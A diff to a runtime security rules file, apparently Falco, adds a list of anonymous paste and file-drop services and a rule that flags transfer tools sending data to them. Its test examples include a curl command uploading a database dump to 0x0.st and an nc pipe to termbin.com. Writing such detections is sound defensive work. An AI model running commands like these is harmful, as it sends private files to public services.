@@ -203,3 +203,32 @@
     quiet:
       - {evt.type: execve, proc.name: ssh, proc.args: '-L 5432:db:5432 host'}
       - {evt.type: execve, proc.name: ssh, proc.args: 'host ls -R /srv'}
+
+- list: anonymous_services
+  items: [
+    pastebin.com, paste.ee, dpaste.com, termbin.com, 0x0.st, transfer.sh, temp.sh, //file.io, gofile.io, bashupload.com, catbox.moe,
+    webhook.site, api.telegram.org
+    ]
+
+- macro: allowed_anonymous_service
+  condition: (never_true)
+
+- rule: Anonymous web service used for a transfer
+  desc: >
+    A transfer or relay tool was given the address of a service at which anybody can leave and fetch data. Attackers put
+    their commands and stolen files there, because firewalls allow these addresses. Only the command line shows the name.
+    False positives: people who share a log, and scripts that notify a chat. Add them to allowed_anonymous_service.
+    What to do: look at what was sent or fetched, and at the parent of the process.
+  condition: >
+    program_started and (proc.name in (file_transfer_tools) or proc.name in (relay_tools))
+    and proc.args icontains anyof (anonymous_services)
+    and not allowed_anonymous_service
+  output: Anonymous web service used for a transfer | user=%user.name uid=%user.uid loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
+  priority: NOTICE
+  tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1567, T1102]
+  examples:
+    fires:
+      - {evt.type: execve, proc.name: curl, proc.args: '-F file=@db.sql https://0x0.st'}
+      - {evt.type: execve, proc.name: nc, proc.args: 'termbin.com 9999'}
+    quiet:
+      - {evt.type: execve, proc.name: curl, proc.args: 'https://profile.io/a'}
